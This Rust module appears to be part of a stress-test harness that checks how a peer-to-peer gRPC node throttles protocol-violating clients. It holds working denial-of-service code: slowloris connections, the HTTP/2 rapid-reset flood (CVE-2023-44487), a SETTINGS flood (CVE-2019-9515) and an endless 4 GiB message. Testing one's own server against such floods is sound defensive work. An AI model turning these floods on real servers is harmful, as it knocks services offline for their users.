//! Attackers that violate the protocol, each at a fixed rate.
//!
//! This module handles connections; `frames` builds what is sent over a link.

use std::net::{Ipv4Addr, SocketAddr, SocketAddrV4};
use std::path::Path;
use std::sync::Arc;
use std::time::{Duration, Instant};

use anyhow::{Context as _, Result};
use bytes::Bytes;
use hyper_util::rt::TokioIo;
use jiff::Timestamp;
use rustls::ClientConfig;
use rustls_pki_types::ServerName;
use serde_json::{Value, json};
use sorcha_peer_identity::tls::TlsState;
use sorcha_pki::SpiffeId;
use sorcha_proto::v1;
use sorcha_proto::v1::peer_link_client::PeerLinkClient;
use tokio::io::AsyncWriteExt as _;
use tokio::net::{TcpSocket, TcpStream};
use tokio::sync::mpsc;
use tokio_rustls::TlsConnector;
use tokio_rustls::client::TlsStream;
use tonic::Streaming;

use crate::frames::{self, Known};

/// What an attacker does. All have a valid certificate: whoever has none is turned away before any of this.
#[derive(Debug, Clone, Copy, PartialEq, Eq, clap::ValueEnum)]
pub(crate) enum Kind {
    /// Whole handshakes, and no more
    Handshakes,
    /// Connections that send a byte a second
    Loris,
    /// Requests that are taken back at once (CVE-2023-44487)
    Resets,
    /// HTTP/2 settings, whose acknowledgements nobody reads (CVE-2019-9515)
    Settings,
    /// A frame of 4 GiB that never ends
    Endless,
    /// Bodies that unpack to 15 MB
    Bombs,
    /// Announcements of what does not exist
    Announcements,
    /// Requests for the same transactions, again and again
    Requests,
    /// Reconciliations that are begun and not gone on with
    Reconciliations,
    /// Records of peers that do not exist
    Records,
    /// Transactions that everybody has
    Replays,
    /// Transactions whose signatures do not hold
    Forgeries,
    /// A link over which nothing comes
    Silence,
}

impl Kind {
    /// Its name on the command line.
    pub(crate) const fn as_str(self) -> &'static str {
        match self {
            Self::Handshakes => "handshakes",
            Self::Loris => "loris",
            Self::Resets => "resets",
            Self::Settings => "settings",
            Self::Endless => "endless",
            Self::Bombs => "bombs",
            Self::Announcements => "announcements",
            Self::Requests => "requests",
            Self::Reconciliations => "reconciliations",
            Self::Records => "records",
            Self::Replays => "replays",
            Self::Forgeries => "forgeries",
            Self::Silence => "silence",
        }
    }

    /// Actions per second. Guesses: what one attacker can easily send on a processor that it shares with
    /// honest clients.
    pub(crate) const fn per_second(self) -> f64 {
        match self {
            Self::Handshakes | Self::Loris => 100.0,
            Self::Resets => 2_000.0,
            Self::Settings => 20_000.0,
            // High enough that buffers on the path do not hide the throttling.
            Self::Reconciliations => 5_000.0,
            Self::Silence => 1.0,
            _ => 1_000.0,
        }
    }
}

/// An attacker's target address and TLS identity.
pub(crate) struct Attacker {
    at: SocketAddrV4,
    tls: Arc<ClientConfig>,
}

/// The final period of an attack, in which throttling is measured. Before it, unread data still fills buffers
/// and the HTTP/2 window (some megabytes).
pub(crate) const END: Duration = Duration::from_secs(2);

/// Attacks for `seconds`. Reports the number of actions (in total and in the last two seconds), the number of
/// disconnections, and the last error.
pub(crate) async fn run(
    kind: Kind,
    at: SocketAddrV4,
    victim: SocketAddrV4,
    known: &Path,
    seconds: u64,
    identity: &Path,
) -> Result<Value> {
    let tls = identity_of(identity)?.current().client.clone();
    let ids = std::fs::read_to_string(known)?;
    let ids = ids.lines().map(hex::decode).collect::<Result<Vec<_>, _>>()?;
    let known = frames::learn(&Attacker { at: victim, tls: Arc::clone(&tls) }, &ids).await;
    let attacker = Attacker { at, tls };
    let until = Instant::now() + Duration::from_secs(seconds);
    let mut acts = 0;
    let mut at_end = 0;
    let mut ends = 0;
    let mut last_error = String::new();
    while Instant::now() < until {
        let mut pace = Pace {
            began: Instant::now(),
            per_second: kind.per_second(),
            begun: 0,
            done: 0,
            end_begins: until.checked_sub(END).unwrap_or(until),
            before_end: None,
        };
        let ended = tokio::time::timeout_at(until.into(), attacker.attack(kind, &known, &mut pace)).await;
        acts += pace.done;
        at_end += pace.done - pace.before_end.unwrap_or(pace.done);
        if let Ok(Err(error)) = ended {
            ends += 1;
            last_error = format!("{error:#}");
            tokio::time::sleep(Duration::from_millis(100)).await;
        }
    }
    Ok(json!({ "acts": acts, "actsAtEnd": at_end, "thrownOut": ends, "told": last_error }))
}

/// The certificate and key of a peer that does not run.
pub(crate) fn identity_of(directory: &Path) -> Result<TlsState> {
    let name = directory.file_name().context("a directory")?.to_string_lossy();
    let identity = SpiffeId::new(crate::crowd::DOMAIN, "bench", &name)?;
    Ok(TlsState::load(&directory.join("tls"), identity, Timestamp::now())?)
}

/// Paces actions at a fixed rate, and catches up on missed ones.
struct Pace {
    began: Instant,
    per_second: f64,
    begun: u64,
    done: u64,
    end_begins: Instant,
    /// Number of actions done when the final period began.
    before_end: Option<u64>,
}

impl Pace {
    /// Waits until actions are due, and returns their numbers.
    async fn due(&mut self) -> std::ops::Range<u64> {
        self.done = self.begun;
        if self.before_end.is_none() && Instant::now() >= self.end_begins {
            self.before_end = Some(self.done);
        }
        loop {
            let due = (self.began.elapsed().as_secs_f64() * self.per_second) as u64;
            if due > self.begun {
                return std::mem::replace(&mut self.begun, due)..due;
            }
            tokio::time::sleep(Duration::from_millis(1)).await;
        }
    }
}

impl Attacker {
    /// Connects from the target's IP address plus one, so that per-source limits apply only to the attacker.
    async fn dial(&self) -> std::io::Result<TcpStream> {
        let socket = TcpSocket::new_v4()?;
        socket.bind(SocketAddr::from((Ipv4Addr::from_bits(self.at.ip().to_bits() + 1), 0)))?;
        let tcp = socket.connect(self.at.into()).await?;
        tcp.set_nodelay(true)?;
        Ok(tcp)
    }

    async fn connect(&self) -> Result<TlsStream<TcpStream>> {
        let tcp = self.dial().await?;
        Ok(TlsConnector::from(Arc::clone(&self.tls)).connect(ServerName::try_from("peer")?, tcp).await?)
    }

    /// Opens a link as a peer would. Returns a sender for outgoing frames and the stream of incoming ones.
    pub(crate) async fn link(&self) -> Result<(mpsc::Sender<v1::Frame>, Streaming<v1::Frame>)> {
        let mut stream = Some(TokioIo::new(self.connect().await?));
        let connector = tower::service_fn(move |_| {
            std::future::ready(stream.take().ok_or(std::io::Error::from(std::io::ErrorKind::NotConnected)))
        });
        let channel =
            tonic::transport::Endpoint::from_static("http://peer").connect_with_connector(connector).await?;
        let (sender, frames) = mpsc::channel(16);
        sender.send(frames::hello()).await?;
        let frames = tokio_stream::wrappers::ReceiverStream::new(frames);
        Ok((sender, PeerLinkClient::new(channel).stream(frames).await?.into_inner()))
    }

    async fn attack(&self, kind: Kind, known: &Known, pace: &mut Pace) -> Result<()> {
        match kind {
            Kind::Handshakes => loop {
                for _ in pace.due().await {
                    drop(self.connect().await?);
                }
            },
            Kind::Loris => self.loris(pace).await,
            Kind::Resets => self.resets(pace).await,
            Kind::Settings => self.settings(pace).await,
            Kind::Endless => self.endless(pace).await,
            Kind::Silence => {
                let (_sender, mut answer) = self.link().await?;
                while answer.message().await?.is_some() {}
                anyhow::bail!("the link was closed")
            }
            _ => self.send_frames(kind, known, pace).await,
        }
    }

    /// Sends attack frames. Discards incoming frames, except for the reason why the link ends.
    async fn send_frames(&self, kind: Kind, known: &Known, pace: &mut Pace) -> Result<()> {
        let (sender, mut answer) = self.link().await?;
        let listening = async {
            let mut goodbye = None;
            while let Some(frame) = answer.message().await? {
                goodbye = frames::farewell(frame).or(goodbye);
            }
            anyhow::bail!(goodbye.unwrap_or_else(|| "the link was closed".to_owned()))
        };
        let speaking = async {
            loop {
                for number in pace.due().await {
                    if sender.send(frames::frame(kind, number, known)?).await.is_err() {
                        // The listening half reports why the link ended.
                        std::future::pending::<()>().await;
                    }
                }
            }
        };
        tokio::select! {
            ended = listening => ended,
            ended = speaking => ended,
        }
    }

    async fn loris(&self, pace: &mut Pace) -> Result<()> {
        let (refused, mut refusals) = mpsc::channel(1);
        loop {
            for _ in pace.due().await {
                if let Ok(error) = refusals.try_recv() {
                    return Err(anyhow::Error::new(error).context("a beginning was refused"));
                }
                let mut tcp = self.dial().await?;
                let refused = refused.clone();
                tokio::spawn(async move {
                    // The start of a ClientHello of 512 bytes, which is never completed.
                    for byte in [22, 3, 1, 2, 0, 1, 0, 1, 252, 3, 3].into_iter().chain(std::iter::repeat(7)) {
                        if let Err(error) = tcp.write_all(&[byte]).await {
                            // One refusal is enough, and the receiver may be gone if the attack has ended.
                            let _ = refused.try_send(error);
                            return;
                        }
                        tokio::time::sleep(Duration::from_secs(1)).await;
                    }
                });
            }
        }
    }

    /// A connection that speaks HTTP/2, driven in the background.
    async fn http2(&self) -> Result<h2::client::SendRequest<Bytes>> {
        let (requests, connection) = h2::client::handshake(self.connect().await?).await?;
        tokio::spawn(connection);
        Ok(requests)
    }

    async fn resets(&self, pace: &mut Pace) -> Result<()> {
        let mut requests = self.http2().await?;
        loop {
            for _ in pace.due().await {
                requests = requests.ready().await?;
                let (_answer, mut body) = requests.send_request(stream_request()?, false)?;
                body.send_reset(h2::Reason::CANCEL);
            }
        }
    }

    async fn settings(&self, pace: &mut Pace) -> Result<()> {
        let mut stream = self.connect().await?;
        stream.write_all(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n").await?;
        loop {
            let due = pace.due().await;
            // Length 0, type SETTINGS, no flags, stream 0 (RFC 9113 § 4.1, § 6.5).
            stream.write_all(&[0, 0, 0, 4, 0, 0, 0, 0, 0].repeat((due.end - due.start) as usize)).await?;
        }
    }

    async fn endless(&self, pace: &mut Pace) -> Result<()> {
        let mut requests = self.http2().await?.ready().await?;
        let (_answer, mut body) = requests.send_request(stream_request()?, false)?;
        // Not compressed, 4 GiB - 1 long (gRPC over HTTP/2, Length-Prefixed-Message).
        body.send_data(Bytes::from_static(&[0, 255, 255, 255, 255]), false)?;
        loop {
            for _ in pace.due().await {
                body.reserve_capacity(16 * 1024);
                while body.capacity() < 16 * 1024 {
                    std::future::poll_fn(|context| body.poll_capacity(context)).await.context("ended")??;
                }
                body.send_data(Bytes::from_static(&[7; 16 * 1024]), false)?;
            }
        }
    }
}

/// The HTTP/2 request that opens a link.
fn stream_request() -> Result<http::Request<()>> {
    let request = http::Request::post("http://peer/sorcha.peer.v1.PeerLink/Stream");
    Ok(request.header("content-type", "application/grpc").header("te", "trailers").body(())?)
}
